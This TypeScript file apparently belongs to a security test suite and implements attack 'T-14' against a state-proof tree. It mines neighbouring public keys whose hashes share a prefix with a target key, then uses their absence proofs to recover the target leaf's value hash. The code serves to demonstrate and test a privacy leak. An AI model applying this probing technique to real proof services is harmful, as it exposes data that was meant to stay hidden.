/** T-14: the attack that finds an entry's leaf through absence proofs of public keys next to it. */
import { type Digest, equalBytes, ID_BYTES, toId } from "@touchmark/core";
import { nativeHasher } from "@touchmark/core/native";
import { keyHashOf, type StateProof, standards, storeKey } from "@touchmark/state";

/** A public key that is absent, and whose hash shares its first `bits` bits with `target`. */
function mineNeighbour(target: Digest, bits: number): Uint8Array {
  const key = Buffer.from(storeKey(standards, toId("stnd", new Uint8Array(ID_BYTES))));
  for (let nonce = 0; ; nonce++) {
    key.writeUInt32BE(nonce, key.length - 4);
    if (sharedBits(keyHashOf(nativeHasher, key), target) >= bits) return Uint8Array.from(key);
  }
}

function sharedBits(a: Uint8Array, b: Uint8Array): number {
  const at = a.findIndex((byte, i) => byte !== b[i]);
  return 8 * at + Math.clz32((a[at] ?? 0) ^ (b[at] ?? 0)) - 24;
}

/** T-7: the position of the last set bit, plus one. */
function depthOf(filled: Uint8Array): number {
  const last = filled.at(-1);
  return last === undefined ? 0 : 8 * (filled.length - 1) + Math.clz32(last & -last) - 23;
}

/**
 * The value hash of the leaf at the key's plain position, or undefined if there is none. `prove` is asked only for
 * public keys, usually once.
 */
export async function leafOf(
  prove: (key: Uint8Array) => StateProof | Promise<StateProof>,
  key: Uint8Array,
): Promise<Digest | undefined> {
  const target = keyHashOf(nativeHasher, key);
  for (let bits = 10; ; ) {
    const neighbour = mineNeighbour(target, bits);
    const proof = await prove(neighbour);
    if (proof.kind !== "vacant" && proof.kind !== "occupied") throw new Error("expected an absence proof");
    if (proof.kind === "occupied" && equalBytes(proof.keyHash, target)) return proof.valueHash;
    const shared = sharedBits(keyHashOf(nativeHasher, neighbour), target);
    // The target's path ends in the same subtree.
    if (depthOf(proof.filled) <= shared) return undefined;
    bits = shared + 1;
  }
}
